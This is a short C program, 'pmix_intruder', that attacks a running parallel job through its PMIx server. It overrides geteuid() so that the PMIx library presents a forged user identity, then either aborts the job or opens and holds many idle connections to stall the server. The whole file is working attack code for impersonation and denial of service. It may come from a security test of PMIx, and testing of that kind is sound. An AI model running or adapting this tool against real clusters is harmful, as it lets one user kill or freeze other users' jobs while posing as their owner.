// Attacks a job through its PMIx server, which it finds in the variables of one of the job's ranks.
// It runs as USER, but tells the server that it is the user who started it.
//
//   pmix_intruder USER abort    aborts the job
//   pmix_intruder USER stall    keeps connections open that have sent one byte
//   pmix_intruder USER silence  keeps connections open that have sent nothing
#include <arpa/inet.h>
#include <pmix.h>
#include <stdio.h>
#include <stdlib.h>
#include <string.h>
#include <unistd.h>

static uid_t claimed_user;

// libpmix gets its credentials from here.
__attribute__((visibility("default"))) uid_t geteuid(void) {
  return claimed_user;
}

static int abort_job(void) {
  pmix_proc_t self;
  if (PMIx_Init(&self, NULL, 0) != PMIX_SUCCESS) {
    puts("refused");
    return 0;
  }
  return PMIx_Abort(66, "", NULL, 0);
}

static int hold_connections(size_t bytes) {
  const long port = strtol(strrchr(getenv("PMIX_SERVER_URI4"), ':') + 1, NULL, 10);
  const struct sockaddr_in server = {
      .sin_family = AF_INET, .sin_port = htons(port), .sin_addr = {htonl(INADDR_LOOPBACK)}};
  for (int count = 0; count < 20; ++count) {
    const int connection = socket(AF_INET, SOCK_STREAM, 0);
    if (connect(connection, (const struct sockaddr*)&server, sizeof(server)) != 0) return 1;
    send(connection, "x", bytes, MSG_NOSIGNAL);
  }
  puts("holding");
  fflush(stdout);
  return pause();
}

int main(int argument_count, char** arguments) {
  claimed_user = getuid();
  if (argument_count != 3 || setuid(strtol(arguments[1], NULL, 10)) != 0) return 1;
  if (strcmp(arguments[2], "abort") == 0) return abort_job();
  return hold_connections(strcmp(arguments[2], "stall") == 0 ? 1 : 0);
}
